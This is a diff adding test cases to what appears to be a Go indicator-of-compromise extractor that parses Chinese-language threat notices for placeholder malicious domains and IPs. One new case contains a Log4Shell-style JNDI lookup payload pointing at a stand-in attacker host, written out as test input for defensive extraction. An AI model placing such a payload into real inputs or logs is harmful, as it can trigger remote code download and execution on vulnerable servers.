@@ -212,6 +212,13 @@ func TestNoticesAreReadAsPeopleWriteThem(t *testing.T) {
 		{"请排查本单位主机是否访问过 bad.example", "bad.example"},
 		{"回连 bad.example。详情请访问 cert.example", "bad.example"},
 		{"样本用ASP.NET编写，调用WScript.Shell释放 run.sh，随后连接 bad.example", "bad.example"},
+		{"请对相关资产开展排查，重点关注203.0.113.3。", "203.0.113.3"},
+		{"该团伙以政府单位为目标，使用bad.example作为控制服务器。", "bad.example"},
+		{"受害单位为某局，其服务器192.0.2.8已下线。\n恶意域名：bad.example", "bad.example"},
+		{"一、受影响范围\n192.0.2.8\n二、事件详情\n样本会连接203.0.113.3下载载荷。", "203.0.113.3"},
+		{"恶意域名：bad.example\n受害单位如下：\n一、某局\n192.0.2.8\n二、某院\n192.0.2.9", "bad.example"},
+		{"钓鱼域名：bad.example\n仿冒对象：gov.example", "bad.example"},
+		{"载荷 ${jndi:ldap://bad.example:1389/a}", "bad.example ldap://bad.example:1389/a"},
 		{"https://bad.example/x\nbad.example", "bad.example https://bad.example/x"},
 		{"https://github.com/a/b\nhttps://pan.baidu.com/s/1", "https://github.com/a/b https://pan.baidu.com/s/1"},
 	} {
